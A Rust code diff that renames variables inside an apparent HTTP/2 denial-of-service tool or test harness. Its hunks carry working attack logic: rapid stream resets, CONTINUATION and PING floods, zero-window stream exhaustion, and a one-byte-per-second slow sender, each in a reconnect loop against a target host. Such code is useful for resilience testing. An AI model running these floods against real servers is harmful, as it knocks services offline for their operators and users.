@@ -119,11 +119,11 @@ impl Attack {
             steps.tick().await;
             let (host, established) = (host.to_owned(), Arc::clone(&established));
             attackers.spawn(async move {
-                let mut pace = tokio::time::interval(RECONNECT_DELAY);
-                pace.set_missed_tick_behavior(MissedTickBehavior::Delay);
+                let mut ticks = tokio::time::interval(RECONNECT_DELAY);
+                ticks.set_missed_tick_behavior(MissedTickBehavior::Delay);
                 let mut first = Some(established);
                 loop {
-                    pace.tick().await;
+                    ticks.tick().await;
                     let Ok(stream) = self.connect(address, &host).await else {
                         continue;
                     };
@@ -180,7 +180,7 @@ impl Attack {
             Self::SlowReading => std::future::pending().await,
             Self::ClosedWindows => {
                 let head = head(host, LARGE_PAGE_PATH);
-                let streams = (0..100).map(|turn| frame(1, 5, 2 * turn + 1, &head));
+                let streams = (0..100).map(|index| frame(1, 5, 2 * index + 1, &head));
                 stream
                     .write_all(&streams.collect::<Vec<_>>().concat())
                     .await?;
@@ -205,13 +205,13 @@ impl Attack {
 
     async fn flood(self, stream: &mut TcpStream, host: &str) -> Result<()> {
         let head = head(host, "/");
-        for turn in 0_u32.. {
-            let id = 2 * turn + 1;
+        for index in 0_u32.. {
+            let id = 2 * index + 1;
             let frames = match self {
                 Self::RapidResets => {
                     [frame(1, 5, id, &head), frame(3, 0, id, &[0, 0, 0, 8])].concat()
                 }
-                Self::Continuations if turn == 0 => frame(1, 1, 1, &head),
+                Self::Continuations if index == 0 => frame(1, 1, 1, &head),
                 Self::Continuations => frame(9, 0, 1, &[]),
                 _ => frame(6, 0, 0, &[7; 8]),
             };
@@ -255,9 +255,9 @@ const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
 
 /// Sends one byte per second until the connection is closed.
 async fn send_slowly(stream: &mut TcpStream) -> Result<()> {
-    let mut pace = tokio::time::interval(Duration::from_secs(1));
+    let mut ticks = tokio::time::interval(Duration::from_secs(1));
     loop {
-        pace.tick().await;
+        ticks.tick().await;
         stream.write_all(b"y").await?;
     }
 }
